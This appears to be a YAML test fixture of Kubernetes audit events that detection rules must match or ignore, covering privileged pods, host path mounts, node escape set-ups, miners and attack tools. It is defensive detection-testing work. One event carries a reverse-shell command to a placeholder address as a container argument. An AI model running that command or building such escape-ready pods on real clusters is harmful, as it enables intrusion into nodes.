# Events that the rules in kubernetes_workloads.yml must match, and events that they must not match.
- rule: Kubernetes privileged workload
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:replicaset-controller'}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: patch, user: {username: ann}, objectRef: {resource: deployments},
     requestObject: {spec: {template: {spec: {initContainers: [{securityContext: {privileged: true}}]}}}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: false}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:daemon-set-controller'}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:replicaset-controller'}, objectRef: {resource: pods,
     namespace: kube-system}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}]}}}

- rule: Kubernetes pod prepared for escape to the node
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}], hostPID: true}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}], volumes: [{hostPath: {path: /}}]}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:daemon-set-controller'}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {privileged: true}}], hostPID: true}}}

- rule: Kubernetes workload mounts a sensitive node path
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}],
     volumes: [{hostPath: {path: /}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}],
     volumes: [{hostPath: {path: /var/run/docker.sock}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}],
     volumes: [{hostPath: {path: /etc/kubernetes/pki}}]}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}],
     volumes: [{hostPath: {path: /etc/localtime}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}],
     volumes: [{hostPath: {path: /data}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:daemon-set-controller'}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}],
     volumes: [{hostPath: {path: /}}]}}}

- rule: Kubernetes workload shares a node namespace
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}], hostNetwork: true}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}], hostPID: true}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}], hostNetwork: false}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:daemon-set-controller'}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}], hostNetwork: true}}}

- rule: Kubernetes workload adds a dangerous capability
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {capabilities: {add: [SYS_ADMIN]}}}]}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {capabilities: {drop: [ALL]}}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     securityContext: {capabilities: {add: [NET_BIND_SERVICE]}}}]}}}

- rule: Kubernetes workload created manually in a system namespace
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: kube-system}, requestObject: {spec: {containers: [{image: nginx}]}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:daemon-set-controller'}, objectRef: {resource: pods,
     namespace: kube-system}, requestObject: {spec: {containers: [{image: nginx}]}}}

- rule: Kubernetes cryptominer deployed
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: 'example/xmrig:6'}]}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx}]}}}

- rule: Kubernetes workload runs a reverse shell or an attack tool
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     args: ['bash -i >& /dev/tcp/203.0.113.9/4444 0>&1']}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: kalilinux/kali-rolling}]}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{image: nginx,
     args: ['until nc -z db 5432; do sleep 1; done']}]}}}

- rule: Kubernetes cron job created manually
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: cronjobs}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: 'system:serviceaccount:shop:web'},
     objectRef: {resource: cronjobs}}

- rule: Kubernetes ephemeral container added
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: patch, user: {username: ann}, objectRef: {resource: pods,
     subresource: ephemeralcontainers}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: patch, user: {username: ann}, objectRef: {resource: pods,
     subresource: status}}

- rule: Kubernetes privileged pod created by a user
  fires:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{securityContext: {privileged: true}}]}}}
  quiet:
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop},
     requestObject: {spec: {containers: [{securityContext: {privileged: false}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann},
     objectRef: {resource: daemonsets, namespace: shop},
     requestObject: {spec: {containers: [{securityContext: {privileged: true}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create,
     user: {username: 'system:serviceaccount:kube-system:daemon-set-controller'},
     objectRef: {resource: pods, namespace: shop},
     requestObject: {spec: {containers: [{securityContext: {privileged: true}}]}}}
  - {apiVersion: audit.k8s.io/v1, verb: create, user: {username: ann}, objectRef: {resource: pods,
     namespace: shop}, requestObject: {spec: {containers: [{securityContext: {privileged: true}}]}},
     responseStatus: {code: 403}}
